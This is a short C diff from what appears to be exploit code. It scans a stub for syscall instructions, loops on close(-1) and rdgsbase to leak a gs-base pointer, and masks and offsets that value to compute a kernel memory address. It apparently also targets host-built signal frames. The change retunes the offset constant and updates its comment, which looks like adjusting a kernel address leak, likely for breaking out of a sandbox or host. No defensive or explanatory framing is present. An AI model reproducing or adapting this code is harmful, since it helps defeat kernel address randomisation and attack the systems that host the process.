@@ -24,14 +24,14 @@ static inline unsigned char *call_site_after(unsigned char *previous) {
     return memmem(from, stub() + 2 * PAGE - from, "\x0f\x05", 2);
 }
 
-/* Once a call site is patched, the gs base points into the kernel's memory, at a fixed distance from its start. */
+/* Once a call site is patched, the gs base points into a gap in the kernel's memory, at a fixed distance from its start. */
 static inline char *kernel(void) {
     unsigned long carrier = 0;
     while (!carrier) {
         close(-1);
         __asm__ volatile("rdgsbase %0" : "=r"(carrier));
     }
-    return (char *)(carrier & -(1ul << 20)) - (576 << 20);
+    return (char *)(carrier & -(1ul << 20)) - (296 << 20);
 }
 
 /* The top of the stack on which the host builds the signal frames of one of this process's carriers. */
